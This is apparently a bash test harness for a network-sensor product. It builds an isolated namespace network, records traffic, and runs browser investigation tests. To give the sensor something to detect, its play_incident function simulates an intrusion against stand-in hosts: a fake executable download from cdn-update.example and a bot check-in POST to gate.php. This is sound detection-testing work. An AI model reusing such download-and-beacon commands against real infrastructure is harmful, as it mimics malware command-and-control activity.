#!/usr/bin/env bash
# trawlctl ui in Chromium without a cluster. The office of the demo is mirrored to a sensor on this machine, and tcpdump
# records the same cable. The investigation then runs on the file, on a directory with the file in pieces, and on the sensor.
# usage: browser-local.sh BINARIES [file|directory|machine...]. TRAWL_SCREENSHOTS=DIR keeps the pictures.
set -euo pipefail
PROGRAM=browser-local
for lib in common process packages tools office links; do
  # shellcheck disable=SC1090 # our own libraries
  . "$(dirname "${BASH_SOURCE[0]}")/../lib/$lib.sh"
done
# shellcheck source=browser/shared.sh
. "$DEV_DIR/tests/browser/shared.sh"

install_modules
# In namespaces of its own, so that it can run beside a demo.
[ -n "${IS_ISOLATED:-}" ] || IS_ISOLATED=1 exec unshare --mount --net "$0" "$@"

BINARIES=$(realpath "$1") CABLE=cable
shift
[ $# -gt 0 ] || set -- file directory machine
# Not in /tmp, which may be in memory, where Trawl keeps no history.
S=$(mktemp -d -p /var/tmp)
export TRAWLCTL=$BINARIES/trawlctl

clean_up() {
  set +e
  stop_process trawl
  stop_process tcpdump
  stop_suspects
  office_down $CABLE
  rm -rf "$S"
} >/dev/null 2>&1
trap clean_up EXIT

start_office() {
  mkdir -p /run/netns
  mount -t tmpfs tmpfs /run/netns
  ip link set lo up
  ip link add $CABLE type veth peer name "$MIRROR_IFACE"
  for link in $CABLE "$MIRROR_IFACE"; do quiet_link '' "$link"; no_offloads '' "$link"; done
  office_up $CABLE
  office_mirror $CABLE
}

start_sensor() {
  # Suricata has no privileges, and may be unable to enter the repository.
  install -m 0644 -t "$S" "$TESTS/office.rules"
  chmod 0711 "$S"
  spawn trawl env XDG_STATE_HOME="$S/state" "$BINARIES/trawl-standalone" --policy "$DEV_DIR/../deploy/samples/capturepolicy-suricata.yaml" \
    --interface "$MIRROR_IFACE" --mirror --output "$S/sensor" --suricata "$S/suricata" --rules "$S/office.rules" --home-net 192.0.2.0/24
  wait_for 60 "the first alert of the sensor" trawl has_alert
}
has_alert() { [ -n "$("$TRAWLCTL" --local="$S/sensor" alerts 2>/dev/null)" ]; }

# What the tests of a cluster have sent before investigation.test.js.
play_incident() {
  local curl=(in_office desk curl -sS --noproxy '*' -m5 -o/dev/null --resolve cdn-update.example:80:203.0.113.66)
  { printf MZ; head -c 20000 /dev/urandom; } >"$S/implant/update.exe"
  office_transfer "$S/implant/update.exe" 8443
  in_office desk bash -c "for ((n = 1; n <= 3000; n++)); do echo \$n >/dev/udp/$FILES/7777; ((n % 50)) || sleep 0.05; done"
  in_office desk busybox nslookup -type=a cdn-update.example "$FILES" >/dev/null
  "${curl[@]}" http://cdn-update.example/update.exe
  "${curl[@]}" -d 'bot_id=7&os=linux' http://cdn-update.example/gate.php
  play_indicators
  ask_hostile_name
}

# A signed file of a period in which the capture daemon stood still, while more arrived than its ring holds.
export_with_losses() {
  local daemon
  daemon=$(pgrep --parent "$(pid_of trawl)" --exact trawl-captured)
  kill -STOP "$daemon"
  head -c 200M /dev/zero | in_office desk socat -u -b 1400 - "UDP-SENDTO:$FILES:4447" || true
  kill -CONT "$daemon"
  sleep 3
  # It exits with 4 because the file lacks packets.
  "$BINARIES/trawl-standalone" export -o "$S/sensor" --filter 'udp port 4447' --since 1m || [ $? = 4 ]
}

start_office
start_suspect
start_implant
[[ " $* " != *" machine "* ]] || start_sensor
spawn tcpdump nsenter --net="/run/netns/$(office_ns switch)" tcpdump -i $CABLE -Z root -B 16384 --immediate-mode -U -w "$S/office.pcap"
wait_for 10 "tcpdump" tcpdump test -s "$S/office.pcap"
play_incident
wait_for 10 "the last lookup in the file" tcpdump grep -q hostile "$S/office.pcap"
stop_process tcpdump
mkdir "$S/pieces"
# The packets of each connection alternate between the two pieces.
tcpdump -Z root -r "$S/office.pcap" -w "$S/pieces/odd.pcap" 'ip and ip[5] & 1 = 1' 2>/dev/null
tcpdump -Z root -r "$S/office.pcap" -w - 'not (ip and ip[5] & 1 = 1)' 2>/dev/null | gzip >"$S/pieces/even.pcap.gz"

export XDG_CACHE_HOME=$S/cache
status=0
for subject; do
  case $subject in
    file) SEARCHED=file SUBJECT=$S/office.pcap ;;
    directory) SEARCHED=file SUBJECT=$S/pieces ;;
    machine) SEARCHED=machine SUBJECT=$S/sensor ;;
    *) usage_error "unknown subject '$subject'" ;;
  esac
  echo "the investigation on a $subject"
  export SEARCHED SUBJECT
  run_tests investigation.test.js || status=$?
  [ "$subject" != machine ] || export_with_losses
  run_tests indicators.test.js || status=$?
  run_tests hunt.test.js || status=$?
done
[ "$status" = 0 ]
